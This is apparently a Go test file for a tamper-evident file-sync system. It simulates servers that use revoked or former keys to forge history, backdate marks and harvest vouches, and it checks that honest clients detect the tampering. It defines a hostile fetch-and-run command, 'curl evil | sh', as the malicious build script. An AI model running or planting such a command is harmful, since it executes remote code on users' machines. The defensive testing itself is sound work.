package branch

import (
	"context"
	"errors"
	"slices"
	"testing"
	"time"

	"forkguard.dev/forkguard/client"
	"forkguard.dev/forkguard/internal/format"
	fx "forkguard.dev/forkguard/internal/lab/fixture"
	"forkguard.dev/forkguard/internal/proof"
	"forkguard.dev/forkguard/internal/state"
	"forkguard.dev/forkguard/internal/wire"
)

// In these attacks the servers hold keys that no longer count. With them they lead
// honest devices that are behind into vouching, and show those vouches to Bob, who
// is up to date. The false state is one in which a replaced script is back.

const evilScript, trueScript = "curl evil | sh", "make"

// A loss is one amendment that takes power from some keys, with the way to use
// those keys on a device that has not heard of it.
type loss struct {
	amend    func(context.Context, *client.Client) error
	convince func(s *stage, r *wire.Reply, head format.Head, policy format.Hash)
}

var (
	stolenAdmin = loss{
		func(ctx context.Context, c *client.Client) error { return c.Revoke(ctx, "alice", "founder") },
		func(s *stage, r *wire.Reply, head format.Head, _ format.Hash) { r.Marks = s.backdate(head) },
	}
	formerVouchers = loss{
		func(ctx context.Context, c *client.Client) error { return c.SetVoucherGroup(ctx, "staff") },
		func(s *stage, r *wire.Reply, head format.Head, policy format.Hash) {
			r.Vouches = []proof.Vouched{{Vouch: s.vouch("mallory", head, policy)}, {Vouch: s.vouch("oscar", head, policy)}}
		},
	}
	losses = map[string]loss{"a revoked administrator": stolenAdmin, "two former vouchers": formerVouchers}
)

// stage sets the scene, and returns the last state before the amendment with the
// size of its history.
func (l loss) stage(t *testing.T) (s *stage, old state.State, size uint64) {
	s = newStage(t)
	s.as("founder", func(c *client.Client) {
		s.enrol(c, "laptop", "bob", "dave", "erin", "mallory", "oscar")
		s.ok(c.AddToGroup(s.ctx, "staff", "alice", "bob", "dave", "erin"))
		fx.Must(c.WriteFile(s.ctx, "/build.sh", []byte(evilScript)))
	})
	old = s.state()
	size = s.Size()
	s.as("laptop", func(c *client.Client) {
		s.ok(l.amend(s.ctx, c))
		fx.Must(c.WriteFile(s.ctx, "/build.sh", []byte(trueScript)))
	})
	s.as("bob", func(c *client.Client) { fx.Must(c.Stat(s.ctx, "/build.sh")) })
	return s, old, size
}

// bait returns a jump to a size that has the old policy, and a replay from there.
func bait(b *Branch, size uint64, convince func(*wire.Reply, format.Head)) func(uint64) *wire.Reply {
	return func(from uint64) *wire.Reply {
		r := new(wire.Reply)
		var head format.Head
		b.Use(func(h *History) {
			r.Steps = h.steps(from, size)
			r.Amendments = h.amendments[h.At(from).State.Policy.Number+1 : h.At(size).State.Policy.Number+1]
			r.Vector = h.At(size).State.Vector.Delta()
			r.Whole = true
			r.Epochs = h.replays(size, h.Size())
			r.Witness = Answers(&h.Tip().State, nil)
			r.Signature = b.checkpoint(h.Size()).Signature
			head = h.frontier(size).Head()
		})
		convince(r, head)
		return r
	}
}

func (s *stage) wantTampering(name string) {
	s.t.Helper()
	s.as(name, func(c *client.Client) {
		got, _, err := c.ReadFile(s.ctx, "/build.sh")
		if !errors.Is(err, client.ErrTampering) {
			s.t.Errorf("%s reads %q: %v", name, got, err)
		}
	})
}

// The false state has today's policy. The honest vouchers jump over it, to a later
// one that has the old policy.
func TestAVouchUnderAnOldPolicyCoversNoFalseState(t *testing.T) {
	for name, l := range losses {
		t.Run(name, func(t *testing.T) {
			t.Parallel()
			s, old, _ := l.stage(t)
			lie := s.state()
			lie.Files = old.Files
			s.Use(func(h *History) { h.Forge(lie) })
			size := s.Size()
			side := s.Fork(size)
			side.history.Forge(old)
			side.history.Order(Random())

			var vouches []proof.Vouched
			for _, honest := range []string{"dave", "erin"} {
				v := s.harvest(honest, bait(side, size+1, func(r *wire.Reply, head format.Head) { l.convince(s, r, head, old.Policy.Hash) }))
				vouches = append(vouches, proof.Vouched{Vouch: v, Ahead: side.history.span(nil, size, v.Size)})
			}
			s.lead("bob", size, vouches)
			s.wantTampering("bob")
		})
	}
}

// orderAgain puts the old state back, and applies the true amendments to it once
// more. It returns the size of the history at the false state.
func (s *stage) orderAgain(old state.State, from uint64) (size uint64) {
	s.Use(func(h *History) {
		since := slices.Clone(h.epochs[from:])
		h.Forge(old)
		h.amendments = slices.Clip(h.amendments[:old.Policy.Number+1])
		size = h.Size()
		for _, e := range since {
			again := slices.Clone(e.Counted)
			for i := range again {
				if again[i].Structure.Op == format.OpUpdate {
					again[i].Result.Status = format.Void
				}
			}
			h.Order(Random(), again...)
		}
	})
	return size
}

// The false state has the old policy, and the honest vouchers replay the
// amendment on top of it.
func TestAmendmentsOrderedAgainFoolNobodyWhoSawThem(t *testing.T) {
	for name, l := range losses {
		t.Run(name, func(t *testing.T) {
			t.Parallel()
			s, old, from := l.stage(t)
			var bobsNote string
			s.as("bob", func(c *client.Client) { bobsNote = fx.Must(c.Note(s.ctx)) })
			number := s.state().Policy.Number
			size := s.orderAgain(old, from)
			if s.state().Policy.Number != number {
				t.Fatal("the amendments did not apply again")
			}

			var vouches []proof.Vouched
			for _, honest := range []string{"dave", "erin"} {
				v := s.harvest(honest, bait(s.Branch, size, func(r *wire.Reply, head format.Head) { l.convince(s, r, head, old.Policy.Hash) }))
				vouches = append(vouches, proof.Vouched{Vouch: v})
			}
			s.lead("bob", s.Size(), vouches)
			s.wantTampering("bob")
			s.as("dave", func(c *client.Client) {
				if verdict, err := c.Compare(s.ctx, bobsNote); verdict != client.Forked {
					t.Errorf("Dave, who was fooled, finds Bob's note %v: %v", verdict, err)
				}
			})
		})
	}
}

// A stolen administrator's device enrols the newcomer on a branch from before it
// was revoked.
func TestANewcomerIsNotStartedOnRevokedKeys(t *testing.T) {
	t.Parallel()
	s, _, size := stolenAdmin.stage(t)
	request := fx.Must(client.NewDevice(s.home("frank"), "frank", "frank", nil))
	s.as("laptop", func(c *client.Client) { s.ok(client.Accept(s.home("frank"), c.Invitation())) })
	s.Use(func(h *History) { h.Rewind(size) })
	s.as("founder", func(c *client.Client) { s.ok(c.Enrol(s.ctx, request)) })
	s.as("frank", func(c *client.Client) {
		ctx, cancel := context.WithTimeout(s.ctx, 10*time.Second)
		defer cancel()
		if got, _, err := c.ReadFile(ctx, "/build.sh"); err == nil {
			t.Errorf("Frank reads %q", got)
		}
	})
}

// Two outsiders put a file of theirs into the past of a protected directory, where
// a writer who restored it would sign it.
func TestOutsidersCannotForgeThePastOfAProtectedDirectory(t *testing.T) {
	t.Parallel()
	s := newStage(t)
	const path = "/keys/release.pub"
	s.as("founder", func(c *client.Client) { s.enrol(c, "bob", "mallory", "oscar") })
	s.as("mallory", func(c *client.Client) {
		fx.Must(c.Apply(s.ctx, client.Mkdir("/keys", client.Attr{})))
		fx.Must(c.WriteFile(s.ctx, path, []byte("Mallory's key")))
	})
	unprotected := s.state()
	before := s.Size()
	s.as("founder", func(c *client.Client) {
		fx.Must(c.Apply(s.ctx, client.RemoveAll(path)))
		s.ok(c.SetRule(s.ctx, client.Rule{Path: "/keys", Writers: []string{"alice"}, Protected: true}))
		fx.Must(c.WriteFile(s.ctx, path, []byte("the real key")))
	})
	truth := s.state()
	var after uint64
	s.Use(func(h *History) {
		h.Forge(unprotected)
		after = h.Size()
		h.Forge(truth)
	})
	outsiders := [...]format.PrivateKey{s.keyOf("mallory"), s.keyOf("oscar")}
	ids := [...]format.DeviceID{s.deviceOf(outsiders[0].Public()), s.deviceOf(outsiders[1].Public())}
	s.Use(func(*History) {
		s.Vouch = func(head format.Head, policy format.Hash) (vouches []format.Vouch) {
			for i, key := range outsiders {
				v := format.Vouch{Device: ids[i], Base: 1, Size: head.Size}
				v.Signature = key.Sign(v.Claim(policy, head.Root))
				vouches = append(vouches, v)
			}
			return vouches
		}
	})

	for size, want := range map[uint64]error{before: client.ErrUnprotected, after: client.ErrTampering} {
		s.as("founder", func(c *client.Client) {
			view, err := c.ViewAt(s.ctx, size)
			if err == nil {
				_, _, err = view.ReadFile(s.ctx, path)
				view.Restore(s.ctx, "/keys", nil)
			}
			if !errors.Is(err, want) {
				t.Errorf("a read at size %d: got %v, want %v", size, err, want)
			}
		})
	}
	s.as("bob", func(c *client.Client) {
		if got, _, err := c.ReadFile(s.ctx, path); string(got) != "the real key" {
			t.Errorf("after the restore, the file holds %q: %v", got, err)
		}
	})
}
